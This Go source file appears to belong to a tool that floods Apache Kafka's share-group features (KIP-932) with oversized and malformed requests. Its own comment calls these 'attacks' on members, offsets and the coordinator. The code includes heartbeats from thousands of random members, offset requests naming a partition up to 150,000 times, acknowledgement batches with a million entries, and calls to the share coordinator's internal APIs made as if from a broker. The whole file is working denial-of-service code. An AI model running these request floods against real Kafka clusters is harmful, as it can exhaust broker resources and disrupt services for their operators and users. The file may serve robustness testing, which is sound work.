package main

import (
	"context"
	"crypto/rand"
	"fmt"
	"net"
	"slices"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// This file contains the attacks on the members, the offsets and the coordinator of share groups (KIP-932).

// sharedGroup is a share group without members that has offsets for all partitions of wideTopic.
const sharedGroup = "shared"

// prepareShares creates wideTopic and sharedGroup, and returns the topic's id.
func prepareShares(ctx context.Context, t *target) (id [16]byte, err error) {
	if err = t.createTopic(ctx, wideTopic, widePartitions); err == nil {
		err = awaitCoordinator(ctx, t, groupCoordinator)
	}
	if err != nil {
		return id, err
	}
	c, err := t.dial(ctx)
	if err != nil {
		return id, err
	}
	defer c.Close()
	for ctx.Err() == nil {
		response, err := call(c, alterShareOffsets(widePartitions))
		if err != nil {
			return id, err
		}
		if r := response.(*kmsg.AlterShareGroupOffsetsResponse); r.ErrorCode == 0 {
			return r.Topics[0].TopicID, nil
		}
	}
	return id, fmt.Errorf("%w: the node has not created the share group", errNoEffect)
}

// alterShareOffsets returns a request with n entries, which cycle through the partitions of wideTopic.
func alterShareOffsets(n int32) *kmsg.AlterShareGroupOffsetsRequest {
	offsets := kmsg.AlterShareGroupOffsetsRequestTopic{Topic: wideTopic}
	for i := range n {
		offsets.Partitions = append(offsets.Partitions,
			kmsg.AlterShareGroupOffsetsRequestTopicPartition{Partition: i % widePartitions})
	}
	return &kmsg.AlterShareGroupOffsetsRequest{GroupID: sharedGroup,
		Topics: []kmsg.AlterShareGroupOffsetsRequestTopic{offsets}}
}

// shareMembers keeps adding members to sharedGroup and to new groups, and describes sharedGroup.
func shareMembers(ctx context.Context, t *target) error {
	if _, err := prepareShares(ctx, t); err != nil {
		return err
	}
	topics := []string{wideTopic}
	for i := range 4000 {
		topics = append(topics, fmt.Sprintf("%0240d", i))
	}
	describe := &kmsg.ShareGroupDescribeRequest{Version: 1, GroupIDs: slices.Repeat([]string{sharedGroup}, 1000)}
	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
		for _, group := range []string{sharedGroup, rand.Text()} {
			for _, n := range []int{1, len(topics)} {
				response, err := call(c, &kmsg.ShareGroupHeartbeatRequest{Version: 1, GroupID: group,
					MemberID: rand.Text(), SubscribedTopicNames: topics[:n]})
				if err != nil {
					return err
				}
				result(response.(*kmsg.ShareGroupHeartbeatResponse).ErrorCode)
			}
		}
		_, err := call(c, describe)
		return err
	})
}

// shareOffsets describes, alters and deletes offsets, with requests that name each partition hundreds of times.
func shareOffsets(ctx context.Context, t *target) error {
	if _, err := prepareShares(ctx, t); err != nil {
		return err
	}
	repeated := kmsg.DescribeShareGroupOffsetsRequestGroupTopic{Topic: wideTopic}
	for i := range int32(50_000) {
		repeated.Partitions = append(repeated.Partitions, i%widePartitions)
	}
	var groups []kmsg.DescribeShareGroupOffsetsRequestGroup
	for i := range 50_000 {
		groups = append(groups, kmsg.DescribeShareGroupOffsetsRequestGroup{GroupID: fmt.Sprint(i)})
	}
	return cycle(ctx, t, 10,
		&kmsg.DescribeShareGroupOffsetsRequest{Version: 1, Groups: []kmsg.DescribeShareGroupOffsetsRequestGroup{{
			GroupID: sharedGroup, Topics: []kmsg.DescribeShareGroupOffsetsRequestGroupTopic{repeated}}}},
		&kmsg.DescribeShareGroupOffsetsRequest{Version: 1, Groups: groups},
		alterShareOffsets(75_000),
		&kmsg.DeleteShareGroupOffsetsRequest{GroupID: sharedGroup,
			Topics: slices.Repeat([]kmsg.DeleteShareGroupOffsetsRequestTopic{{Topic: wideTopic}}, 150_000)})
}

// shareAcknowledgements opens share sessions, and acknowledges records that those sessions have not acquired.
func shareAcknowledgements(ctx context.Context, t *target) error {
	id, err := prepareShares(ctx, t)
	if err != nil {
		return err
	}
	type batch = kmsg.ShareAcknowledgeRequestTopicPartitionAcknowledgementBatch
	accept, many := []int8{1}, make([]batch, 50_000)
	for i := range many {
		many[i] = batch{FirstOffset: int64(i), LastOffset: int64(i), AcknowledgeTypes: accept}
	}
	kinds := [][]batch{many, {{LastOffset: 1 << 60, AcknowledgeTypes: accept}},
		{{LastOffset: 999_999, AcknowledgeTypes: slices.Repeat(accept, 1_000_000)}}}
	return insist(ctx, t, 20, func(c net.Conn, result func(int16)) error {
		group, member := new(sharedGroup), new(rand.Text())
		if _, err := call(c, &kmsg.ShareFetchRequest{Version: 2, GroupID: group, MemberID: member, MaxBytes: 1,
			MaxRecords: 1, MaxWaitMillis: 50, Topics: []kmsg.ShareFetchRequestTopic{{TopicID: id,
				Partitions: []kmsg.ShareFetchRequestTopicPartition{{}}}}}); err != nil {
			return err
		}
		for epoch := int32(1); ; epoch++ {
			partition := kmsg.ShareAcknowledgeRequestTopicPartition{AcknowledgementBatches: kinds[epoch%3]}
			response, err := call(c, &kmsg.ShareAcknowledgeRequest{Version: 2, GroupID: group, MemberID: member,
				ShareSessionEpoch: epoch, Topics: []kmsg.ShareAcknowledgeRequestTopic{{TopicID: id,
					Partitions: []kmsg.ShareAcknowledgeRequestTopicPartition{partition}}}})
			if err != nil {
				return err
			}
			result(response.(*kmsg.ShareAcknowledgeResponse).ErrorCode)
		}
	})
}

// shareState calls the share coordinator as a broker would. It stores the largest possible state for one partition, and
// then names this partition many times in each of the coordinator's APIs.
func shareState(ctx context.Context, t *target) error {
	id, err := prepareShares(ctx, t)
	if err != nil {
		return err
	}
	const n = 50_000
	change := kmsg.WriteShareGroupStateRequestTopicPartition{StateEpoch: -1, LeaderEpoch: -1}
	for offset := range int64(19_000) {
		change.StateBatches = append(change.StateBatches, kmsg.WriteShareGroupStateRequestTopicPartitionStateBatch{
			FirstOffset: 2 * offset, LastOffset: 2 * offset, DeliveryCount: 1})
	}
	read := func(n int) kmsg.Request {
		return &kmsg.ReadShareGroupStateRequest{GroupID: sharedGroup, Topics: []kmsg.ReadShareGroupStateRequestTopic{{
			TopicID: id, Partitions: make([]kmsg.ReadShareGroupStateRequestTopicPartition, n)}}}
	}
	return cycle(ctx, t, 10,
		&kmsg.WriteShareGroupStateRequest{GroupID: sharedGroup, Topics: []kmsg.WriteShareGroupStateRequestTopic{{
			TopicID: id, Partitions: []kmsg.WriteShareGroupStateRequestTopicPartition{change}}}},
		read(1), read(500), read(n),
		&kmsg.ReadShareGroupStateSummaryRequest{GroupID: sharedGroup,
			Topics: []kmsg.ReadShareGroupStateSummaryRequestTopic{{TopicID: id,
				Partitions: make([]kmsg.ReadShareGroupStateSummaryRequestTopicPartition, n)}}},
		&kmsg.InitializeShareGroupStateRequest{GroupID: "other", Topics: []kmsg.InitializeShareGroupStateRequestTopic{{
			TopicID: id, Partitions: make([]kmsg.InitializeShareGroupStateRequestTopicPartition, n)}}},
		&kmsg.DeleteShareGroupStateRequest{GroupID: "other", Topics: []kmsg.DeleteShareGroupStateRequestTopic{{
			TopicID: id, Partitions: make([]kmsg.DeleteShareGroupStateRequestTopicPartition, n)}}})
}
